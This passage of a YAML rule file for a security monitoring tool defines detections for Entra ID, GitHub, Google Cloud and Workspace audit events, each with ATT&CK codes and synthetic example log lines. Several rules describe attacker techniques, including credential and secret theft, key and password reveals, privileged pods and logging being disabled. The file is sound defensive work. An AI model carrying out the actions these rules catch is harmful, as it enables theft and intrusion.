        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add administrative unit","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"Visibility","newValue":"HiddenMembership"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add administrative unit","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"Visibility","newValue":"Public"}]}]}'
        alarms: []

  - id: entra-directory-exported
    version: 1
    title: Entra ID users, groups or recovery keys exported
    description: >-
      The caller downloaded a list of the directory, or read a BitLocker key or local administrator password. Confirm the need with the
      caller.
    severity: low
    attack: [T1087.004, T1069.003, T1555]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("Download users*", "Download group*",
      "Download role assignments*", "Download devices*", "Download service principals*", "Download user registration details*", "Read
      BitLocker key*", "Reveal local administrator password*", "Recover device local administrator password*")
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Download users - finished (bulk)","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Reveal local administrator password","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update device","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-accounts-removed
    version: 1
    title: Many Entra ID accounts deleted or disabled
    description: >-
      One person removed ten or more users, groups or applications within minutes. Confirm the cleanup; deleted users can be restored for
      30 days.
    severity: medium
    attack: [T1531]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("Delete user*", "Hard Delete*",
      "Disable account*", "Delete group*", "Delete application*", "Remove service principal*") and user.name contains "@" and not
      user.name starts_with Sync_
    key: [user.name?]
    threshold: 10
    window_seconds: 600
    examples:
      - lines:
          - repeat: 10
            line: '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Delete user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 10
            line: '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  # exposure.yaml
  - id: exposure-path
    version: 1
    title: New attack path to an asset
    description: >-
      Scans and logs show a way for an attacker to reach this host. No attack was observed. massif exposure paths shows the steps, and
      massif exposure fixes shows what to fix first.
    severity: medium
    attack: [T1190]
    where: event.dataset == cef and event.code == "exposure-path" and labels.vendor == Massif
    key: [destination.domain, destination.ip?]
    examples:
      - lines:
          - 'CEF:0|Massif|exposure|1|exposure-path|exposure-path|5|dhost=db-1 dst=10.0.0.5'
        alarms: [db-1 10.0.0.5]
      - lines:
          - 'CEF:0|Other|exposure|1|exposure-path|exposure-path|5|dhost=db-1 dst=10.0.0.5'
        alarms: []

  - id: exposure-next
    version: 1
    title: Host is one step away from a suspect host
    description: >-
      The source has a severe alarm, and an intruder there could take the destination next. This is a prediction, so confirm the
      intrusion before you act. massif exposure from HOST shows the evidence.
    severity: medium
    attack: [T1210]
    where: event.dataset == cef and event.code == "exposure-next" and labels.vendor == Massif
    key: [source.domain, source.ip?, destination.domain, destination.ip?]
    examples:
      - lines:
          - 'CEF:0|Massif|exposure|1|exposure-next|exposure-next|5|shost=web-1 src=10.0.1.11 dhost=db-1 dst=10.0.0.5'
        alarms: [web-1 10.0.1.11 db-1 10.0.0.5]
      - lines:
          - 'CEF:0|Other|exposure|1|exposure-next|exposure-next|5|shost=web-1 src=10.0.1.11 dhost=db-1 dst=10.0.0.5'
        alarms: []

  # github.yaml
  - id: github-repository-public
    version: 1
    title: GitHub repository made public
    description: >-
      The code and its whole history are visible to everyone. If that is not intended, make the repository private and rotate every secret
      that it ever contained.
    severity: high
    attack: [T1567.001]
    where: >-
      event.dataset == github.audit and event.code == repo.access and labels.visibility like public
    key: [user.name?, labels.repo?]
    examples:
      - lines:
          - '{"@timestamp":1796119200000,"action":"repo.access","actor":"alice","org":"example","repo":"example/shop","visibility":"public"}'
        alarms: ['alice example/shop']
      - lines:
          - '{"@timestamp":1796119200000,"action":"repo.access","actor":"alice","org":"example","repo":"example/shop","visibility":"private"}'
        alarms: []

  - id: github-protection-removed
    version: 1
    title: GitHub branch protection or secret scanning removed
    description: >-
      Code can reach the branch without review, or secrets can be pushed unnoticed. Restore the setting, and review the pushes since the
      change.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == github.audit and event.code in (protected_branch.destroy, repository_ruleset.destroy, secret_scanning.disable,
      repository_secret_scanning.disable, repository_secret_scanning_push_protection.disable)
    key: [user.name?, labels.repo?]
    examples:
      - lines:
          - '{"@timestamp":1796119200000,"action":"protected_branch.destroy","actor":"alice","org":"example","repo":"example/shop"}'
        alarms: ['alice example/shop']
      - lines:
          - '{"@timestamp":1796119200000,"action":"protected_branch.create","actor":"alice","org":"example","repo":"example/shop"}'
        alarms: []

  - id: github-repository-transferred
    version: 1
    title: GitHub repository or organization transferred
    description: >-
      The new owner gets the code, its history and its issues. Confirm the transfer, and rotate the secrets of the repository if it left
      your control.
    severity: high
    attack: [T1537]
    where: >-
      event.dataset == github.audit and event.code in (repo.transfer_outgoing, repo.transfer_start, repo.transfer, org.transfer,
      org.transfer_outgoing, business.remove_organization, migration.create)
    key: [user.name?]
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"repo.transfer_outgoing","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"repo.rename","actor":"alice","org":"example"}'
        alarms: []

  - id: github-repositories-cloned
    version: 1
    title: Many GitHub repositories downloaded
    description: >-
      One account cloned or downloaded twenty or more repositories within an hour. Add an exception for backups and builds, and revoke the
      token of any other.
    severity: medium
    attack: [T1213.003]
    where: event.dataset == github.audit and event.code in (git.clone, repo.download_zip) and not user.name ends_with "[bot]"
    key: [user.name?]
    distinct: labels.repo
    threshold: 20
    window_seconds: 3600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '{"created_at":1796119200000,"action":"git.clone","actor":"alice","org":"example","repo":"example/r{n}"}'
        alarms: ['alice']
      - lines:
          - repeat: 20
            line: '{"created_at":1796119200000,"action":"git.clone","actor":"alice","org":"example","repo":"example/shop"}'
        alarms: []

  - id: github-access-added
    version: 1
    title: Application, key, webhook or outside collaborator added on GitHub
    description: >-
      It keeps access to the code after its creator has left. Confirm it with the owner of the repository, and check its permissions.
    severity: low
    attack: [T1098.001, T1671]
    where: >-
      event.dataset == github.audit and event.code in (integration_installation.create, integration_installation.repositories_added,
      org.oauth_app_access_approved, personal_access_token.access_granted, public_key.create, hook.create, hook.config_changed,
      org.add_outside_collaborator, repo.add_member, ssh_certificate_authority.create)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"hook.create","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"hook.destroy","actor":"alice","org":"example"}'
        alarms: []

  - id: github-restriction-lifted
    version: 1
    title: GitHub organization lifted a restriction or security feature
    description: >-
      More addresses or applications can reach the code, or it is no longer scanned. Restore the setting unless the change was planned.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == github.audit and event.code like ("ip_allow_list.disable*", ip_allow_list_entry.create,
      org.disable_oauth_app_restrictions, ssh_certificate_requirement.disable, private_repository_forking.enable,
      "*advanced_security*disabled*", "business_secret_scanning*.disable*", secret_scanning_new_repos.disable,
      org.secret_scanning_push_protection_disable, "dependabot_alerts*.disable", audit_log_streaming.update)
    key: [user.name?]
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"ip_allow_list.disable","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"ip_allow_list.enable","actor":"alice","org":"example"}'
        alarms: []

  - id: github-protection-bypassed
    version: 1
    title: GitHub branch protection bypassed
    description: >-
      An administrator pushed or merged without the required review or checks. Read the commits.
    severity: low
    attack: [T1195.002, T1685]
    where: event.dataset == github.audit and event.code == protected_branch.policy_override
    key: [user.name?]
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"protected_branch.policy_override","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"protected_branch.rejected_ref_update","actor":"alice","org":"example"}'
        alarms: []

  - id: github-secret-exposed
    version: 1
    title: Secret pushed to GitHub
    description: >-
      Everyone who can read the repository can use the secret, also after the commit is removed. Revoke it, and check where it was used.
    severity: medium
    attack: [T1552.001]
    where: event.dataset == github.audit and event.code in (secret_scanning_alert.create, secret_scanning_push_protection.bypass)
    key: [user.name?]
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"secret_scanning_push_protection.bypass","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"secret_scanning_alert.resolve","actor":"alice","org":"example"}'
        alarms: []

  - id: github-runner-added
    version: 1
    title: Self-hosted runner added, or workflow permissions changed on GitHub
    description: >-
      A runner receives the code and secrets of its jobs, and a workflow from a fork runs the code of a stranger. Confirm the machine or
      the setting.
    severity: low
    attack: [T1677]
    where: >-
      event.dataset == github.audit and event.code like ("*.register_self_hosted_runner", "*.set_default_workflow_permissions",
      "*.set_workflow_permission_can_approve_pr", "*.set_actions_fork_pr_approvals_policy",
      "*.set_actions_private_fork_pr_approvals_policy", "*.set_fork_pr_workflows_policy", environment.remove_protection_rule)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"repo.register_self_hosted_runner","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"repo.self_hosted_runner_online","actor":"alice","org":"example"}'
        alarms: []

  - id: github-repository-deleted
    version: 1
    title: GitHub repository or organization deleted
    description: >-
      Confirm the deletion with its owner. A repository can be restored for 90 days.
    severity: medium
    attack: [T1485]
    where: event.dataset == github.audit and event.code in (repo.destroy, org.delete, org.async_delete)
    key: [user.name?]
    examples:
      - lines:
          - '{"created_at":1796119200000,"action":"repo.destroy","actor":"alice","org":"example"}'
        alarms: ['alice']
      - lines:
          - '{"created_at":1796119200000,"action":"repo.create","actor":"alice","org":"example"}'
        alarms: []

  # google.yaml
  # Google Cloud

  - id: gcp-logging-reduced
    version: 1
    title: Google Cloud logs narrowed or deleted
    description: >-
      A sink, exclusion or audit setting drops more records, or a log was deleted. Compare the setting with the previous one, and review
      what the caller did next.
    severity: medium
    attack: [T1685.002]
    where: >-
      event.dataset == gcp.audit and (event.code like ("google.logging.*.UpdateSink", "google.logging.*.CreateExclusion",
      "google.logging.*.UpdateExclusion", "google.logging.*.DeleteLog", "google.logging.*.UpdateBucket", "*.DeleteAlertPolicy",
      "*.CreateMuteConfig", "*.DeleteNotificationConfig") or (event.code like "*.subnetworks.patch" and labels.request like
      ("*\"enable\":false*", "*\"enableFlowLogs\":false*")) or labels.auditConfigDeltas like ("*REMOVE*", "*exemptedMember*"))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"auditConfigDeltas":[{"action":"REMOVE"}]}}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"auditConfigDeltas":[{"action":"ADD"}]}}}}'
        alarms: []

  - id: gcp-instance-metadata-changed
    version: 1
    title: SSH key or startup script added to Google Cloud instances
    description: >-
      A key in the metadata gives a login with sudo, and a startup script runs as root. Confirm the change; gcloud also adds a key at a
      first login.
    severity: medium
    attack: [T1098.004, T1651, T1037]
    where: >-
      event.dataset == gcp.audit and event.code like ("*.setMetadata", "*.setCommonInstanceMetadata") and (labels.metadataDelta like
      ("*ssh*keys*", "*startup-script*", "*windows-keys*", "*serial-port-enable*") or labels.request like ("*ssh*keys*",
      "*startup-script*"))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.instances.setMetadata","authenticationInfo":{"principalEmail":"alice@corp.example"},"metadata":{"instanceMetadataDelta":{"addedMetadataKeys":["startup-script"]}}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.instances.setMetadata","authenticationInfo":{"principalEmail":"alice@corp.example"},"metadata":{"instanceMetadataDelta":{"addedMetadataKeys":["owner"]}}}}'
        alarms: []

  - id: gcp-account-impersonated
    version: 1
    title: Google Cloud service account impersonated
    description: >-
      A person got or signed a token as a service account, or a caller was refused one. Confirm that the caller may act with the rights of
      that account.
    severity: low
    attack: [T1548.005, T1550.001]
    where: >-
      event.dataset == gcp.audit and event.code like ("*GenerateAccessToken", "*GenerateIdToken", "*SignJwt", "*SignBlob") and
      (event.outcome == failure or (not user.name ends_with gserviceaccount.com and not user.name starts_with "system:"))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"GenerateAccessToken","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"GenerateAccessToken","authenticationInfo":{"principalEmail":"job@shop.iam.gserviceaccount.com"}}}'
        alarms: []

  - id: gcp-identity-added
    version: 1
    title: Google Cloud service account, key, role or identity provider added
    description: >-
      It gives access that outlasts the session of the caller. Confirm it with the owner of the project, and check its permissions.
    severity: low
    attack: [T1136.003, T1098.001, T1098.003]
    where: >-
      event.dataset == gcp.audit and (event.code like ("*.CreateServiceAccount", "*.EnableServiceAccount", "*.UndeleteServiceAccount",
      "*.CreateRole", "*.UpdateRole", "*.CreateWorkloadIdentityPool*", "*.UpdateWorkloadIdentityPool*", "*.CreateWorkforcePool*",
      "*.UpdateWorkforcePool*", "*.CreateKey", storage.hmacKeys.create, "*InsertProjectOwnershipInvite") or (event.action == role_granted
      and labels.role like ("*serviceAccountTokenCreator", "*serviceAccountUser")))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"google.iam.admin.v1.CreateServiceAccount","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"google.iam.admin.v1.ListServiceAccounts","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: []

  - id: gcp-code-deployed-by-hand
    version: 1
    title: Function, service or build deployed to Google Cloud by a person
    description: >-
      The code runs as a service account, which can have more rights than the caller. Check the code and the account.
    severity: low
    attack: [T1648]
    where: >-
      event.dataset == gcp.audit and event.code like ("*.CreateFunction", "*.UpdateFunction", "*.CreateBuild",
      "google.cloud.run.*.CreateService", "google.cloud.run.*.ReplaceService", "*.CreateJob", "*deploymentmanager.deployments.insert",
      "*.ExecutePatchJob", "*.instances.setServiceAccount") and not user.name ends_with gserviceaccount.com and not user.name starts_with
      "system:"
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"google.cloud.functions.v2.FunctionService.CreateFunction","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"google.cloud.functions.v2.FunctionService.CreateFunction","authenticationInfo":{"principalEmail":"job@shop.iam.gserviceaccount.com"}}}'
        alarms: []

  - id: gcp-privileged-pod
    version: 1
    title: GKE workload with access to its node
    description: >-
      The workload is privileged, shares the process namespace of the node or mounts its root directory, so it can take over the node.
      Check who created it and which image it runs.
    severity: high
    attack: [T1610, T1611]
    where: >-
      event.dataset == gcp.audit and event.code like ("io.k8s.*.pods.create", "io.k8s.*.daemonsets.create", "io.k8s.*.deployments.create",
      "io.k8s.*jobs.create") and event.outcome == success and not user.name like ("system:kube-*", "system:node:*",
      "system:addon-manager", "system:serviceaccount:kube-system:*") and labels.request like ("*\"privileged\":true*",
      "*\"hostPID\":true*", "*\"hostPath\":{\"path\":\"/\"*")
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"io.k8s.core.v1.pods.create","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"spec":{"hostPID":true}}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"io.k8s.core.v1.pods.create","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"spec":{"hostPID":false}}}}'
        alarms: []

  - id: gcp-firewall-opened
    version: 1
    title: Google Cloud firewall rule deleted, or opened to the internet
    description: >-
      More addresses may reach the instances or databases behind it. Check the ports, and narrow the rule.
    severity: low
    attack: [T1686.001]
    where: >-
      event.dataset == gcp.audit and ((event.code like ("*.firewalls.insert", "*.firewalls.patch", "*.firewalls.update",
      cloudsql.instances.update) and labels.request contains "0.0.0.0/0" and not labels.request contains denied) or (event.code like
      ("*.firewalls.delete", "*.securityPolicies.delete") and not user.name ends_with gserviceaccount.com and not user.name starts_with
      "system:"))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.firewalls.insert","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"sourceRanges":["0.0.0.0/0"]}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.firewalls.insert","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"sourceRanges":["10.0.0.0/8"]}}}'
        alarms: []

  - id: gcp-organization-control-removed
    version: 1
    title: Google Cloud organization policy or perimeter changed
    description: >-
      A project can escape the constraints of its organization, or data can leave a perimeter. Confirm the change with the owner of the
      organization.
    severity: medium
    attack: [T1666, T1685]
    where: >-
      event.dataset == gcp.audit and event.code like ("*SetOrgPolicy", "*ClearOrgPolicy", "google.cloud.orgpolicy.*.DeletePolicy",
      "google.cloud.orgpolicy.*.UpdatePolicy", "*MoveProject", "*DeleteLien", "*.DeleteServicePerimeter", "*.UpdateServicePerimeter",
      "*.DeleteAccessLevel", "*.DeleteAccessPolicy")
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"ClearOrgPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"GetOrgPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: []

  - id: gcp-secrets-read
    version: 1
    title: Several Google Cloud secrets read
    description: >-
      One caller read ten or more secrets within minutes. Add an exception if it deploys them; otherwise revoke its credentials and rotate
      the secrets.
    severity: medium
    attack: [T1555.006]
    where: event.dataset == gcp.audit and event.code like "*.AccessSecretVersion"
    key: [user.name?]
    distinct: labels.resourceName
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '{"protoPayload":{"methodName":"v1.AccessSecretVersion","authenticationInfo":{"principalEmail":"alice@corp.example"},"resourceName":"s{n}"}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 10
            line: '{"protoPayload":{"methodName":"v1.AccessSecretVersion","authenticationInfo":{"principalEmail":"alice@corp.example"},"resourceName":"s"}}'
        alarms: []

  - id: gcp-permission-probing
    version: 1
    title: Many different Google Cloud calls denied
    description: >-
      One identity was denied ten different methods within minutes, as when someone explores what a stolen key allows. Check the source
      address, and rotate the key if it is unfamiliar.
    severity: medium
    attack: [T1580, T1526]
    where: event.dataset == gcp.audit and labels.status == 7 and not user_agent.original contains Mozilla
    key: [user.name?]
    distinct: event.code
    threshold: 10
    window_seconds: 600
    examples:
      - lines:
          - repeat: 10
            line: '{"protoPayload":{"methodName":"list{n}","authenticationInfo":{"principalEmail":"alice@corp.example"},"status":{"code":7}}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 10
            line: '{"protoPayload":{"methodName":"list","authenticationInfo":{"principalEmail":"alice@corp.example"},"status":{"code":7}}}'
        alarms: []

  - id: gcp-data-exported
    version: 1
    title: Google Cloud disk shared, or data exported or mirrored
    description: >-
      Another project or bucket can get a full copy of a disk, database or network stream. Check that the destination is yours.
    severity: medium
    attack: [T1537, T1530]
    where: >-
      event.dataset == gcp.audit and (event.code like ("*.disks.setIamPolicy", "*.images.setIamPolicy", "*.snapshots.setIamPolicy",
      "*.packetMirrorings.insert", "*.CreateTransferJob") or (event.code == cloudsql.instances.export and not user.name ends_with
      gserviceaccount.com and not user.name starts_with "system:"))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.snapshots.setIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"cloudsql.instances.export","authenticationInfo":{"principalEmail":"job@shop.iam.gserviceaccount.com"}}}'
        alarms: []

  - id: gcp-data-destroyed
    version: 1
    title: Google Cloud data store, backup, key or project deleted
    description: >-
      Its data is lost once the waiting period, if any, has passed. Confirm the deletion, or undo it and revoke the credentials.
    severity: medium
    attack: [T1485, T1490]
    where: >-
      event.dataset == gcp.audit and (event.code like ("*DeleteProject", "*DestroyCryptoKeyVersion", cloudsql.instances.delete,
      cloudsql.backupRuns.delete, "*.DeleteBackupVault") or (event.code like (storage.buckets.delete, "*.snapshots.delete",
      "*.disks.delete", "*.DeleteDataset", "*.DeleteCluster", "*.DeleteSecret") and not user.name ends_with gserviceaccount.com and not
      user.name starts_with "system:"))
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"DestroyCryptoKeyVersion","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.disks.delete","authenticationInfo":{"principalEmail":"job@shop.iam.gserviceaccount.com"}}}'
        alarms: []

  - id: gcp-accelerated-instance
    version: 1
    title: Google Cloud instance with accelerators created by a person
    description: >-
      Miners start instances with graphics processors, often in unused zones. Confirm the launch, and check the bill.
    severity: low
    attack: [T1496.001, T1578.002]
    where: >-
      event.dataset == gcp.audit and event.code like ("*.instances.insert", "*.instances.bulkInsert") and labels.request contains
      acceleratorType and not user.name ends_with gserviceaccount.com and not user.name starts_with "system:"
    key: [user.name?]
    examples:
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.instances.insert","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"guestAccelerators":[{"acceleratorType":"nvidia-l4"}]}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"protoPayload":{"methodName":"v1.compute.instances.insert","authenticationInfo":{"principalEmail":"alice@corp.example"},"request":{"name":"web"}}}'
        alarms: []

  # Google Workspace, from the Reports API or as shared with Google Cloud

  - id: workspace-account-at-risk
    version: 1
    title: Google reports a Workspace account as attacked
    description: >-
      Google found a leaked password, a hijacked account or a stolen session. Reset the password, sign the user out, and review the recent
      activity.
    severity: high
    attack: [T1078.004]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and labels.eventName in (account_disabled_password_leak, account_disabled_hijacked,
      account_disabled_spamming, account_disabled_spamming_through_relay, gov_attack_warning,
      user_signed_out_due_to_suspicious_session_cookie)
    key: [user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"account_disabled_hijacked"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"login_challenge"}]}'
        alarms: []

  - id: workspace-suspicious-login
    version: 1
    title: Google reports a suspicious Workspace login or device
    description: >-
      The login or device differs from what Google expects of the user. Ask the user, and reset the password if it is unknown.
    severity: medium
    attack: [T1078.004]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and labels.eventName in (suspicious_login, suspicious_login_less_secure_app,
      suspicious_programmatic_login, DEVICE_COMPROMISED_EVENT, SUSPICIOUS_ACTIVITY_EVENT)
    key: [user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"suspicious_login"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"login_success"}]}'
        alarms: []

  - id: workspace-admin-granted
    version: 1
    title: Workspace administrator role granted or extended
    description: >-
      The account can manage users, or their data. Find out who granted the role and why, and revert it if it is not authorized.
    severity: high
    attack: [T1098.003]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and labels.eventName in (ASSIGN_ROLE, GRANT_ADMIN_PRIVILEGE,
      GRANT_DELEGATED_ADMIN_PRIVILEGES, ADD_PRIVILEGE)
    key: [user.name?]
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"GRANT_ADMIN_PRIVILEGE"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"REVOKE_ADMIN_PRIVILEGE"}]}'
        alarms: []

  - id: workspace-application-trusted
    version: 1
    title: Application given access to a whole Workspace domain
    description: >-
      With domain-wide delegation or trust, an application can act for users without their consent. Check its client ID and scopes.
    severity: medium
    attack: [T1671, T1098.003]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and labels.eventName in (AUTHORIZE_API_CLIENT_ACCESS, ADD_TO_TRUSTED_OAUTH2_APPS,
      REMOVE_FROM_BLOCKED_OAUTH2_APPS, UNBLOCK_ALL_THIRD_PARTY_API_ACCESS, ADD_APPLICATION, ADD_APPLICATION_TO_WHITELIST)
    key: [user.name?]
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"AUTHORIZE_API_CLIENT_ACCESS"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"REMOVE_API_CLIENT_ACCESS"}]}'
        alarms: []

  - id: workspace-application-given-data
    version: 1
    title: Application allowed to read all mail or files of a Workspace user
    description: >-
      The application keeps this access after a change of the second factor. Check its publisher, and revoke the token if the user does
      not know it.
    severity: low
    attack: [T1528]
    where: >-
      event.dataset == google.workspace and event.action == consent_granted and labels.parameters like ("*//mail.google.com/*",
      "*/auth/gmail.readonly*", "*/auth/gmail.modify*", "*/auth/drive\"*", "*/auth/drive.readonly*", "*/auth/admin.directory*")
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"token"},"actor":{"email":"alice@corp.example"},"events":[{"name":"authorize","parameters":[{"name":"scope","value":"https://mail.google.com/"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"token"},"actor":{"email":"alice@corp.example"},"events":[{"name":"authorize","parameters":[{"name":"scope","value":"openid"}]}]}'
        alarms: []

  - id: workspace-login-rules-changed
    version: 1
    title: Workspace login rules or trusted domains changed
    description: >-
      Two-step verification is no longer enforced, or single sign-on, access levels or trusted domains changed. Compare the setting with
      the change request.
    severity: medium
    attack: [T1556, T1484.002]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and (labels.eventName in (TOGGLE_SSO_ENABLED, CHANGE_SSO_SETTINGS,
      INBOUND_SSO_PROFILE_CREATED, INBOUND_SSO_PROFILE_UPDATED, ADD_TRUSTED_DOMAINS, TOGGLE_CAA_ENABLEMENT,
      WEAK_PROGRAMMATIC_LOGIN_SETTINGS_CHANGED, GENERATE_2SV_SCRATCH_CODES, titanium_unenroll) or (labels.eventName in
      (ENFORCE_STRONG_AUTHENTICATION, ALLOW_STRONG_AUTHENTICATION) and labels.new_value like false) or labels.setting_name like "Password
      Management*")
    key: [user.name?]
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"ENFORCE_STRONG_AUTHENTICATION","parameters":[{"name":"NEW_VALUE","value":"false"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"admin"},"actor":{"email":"alice@corp.example"},"events":[{"name":"ENFORCE_STRONG_AUTHENTICATION","parameters":[{"name":"NEW_VALUE","value":"true"}]}]}'
        alarms: []

  - id: workspace-data-redirected
    version: 1
    title: Workspace mail forwarded, or data exported or transferred
    description: >-
      Mail or files can be copied to another account. Confirm the destination with the owner, and review the recent logins of the caller.
    severity: medium
    attack: [T1114.003, T1537]
    where: >-
      event.dataset in (google.workspace, gcp.audit) and labels.eventName in (email_forwarding_out_of_domain, CREATE_EMAIL_MONITOR,
      CREATE_GMAIL_SETTING, CHANGE_GMAIL_SETTING, REQUEST_MAILBOX_DUMP, CREATE_DATA_TRANSFER_REQUEST, TRANSFER_DOCUMENT_OWNERSHIP,
      CUSTOMER_TAKEOUT_CREATED, STARTED_USER_TAKEOUT)
    key: [user.name?]
    examples:
      - lines:
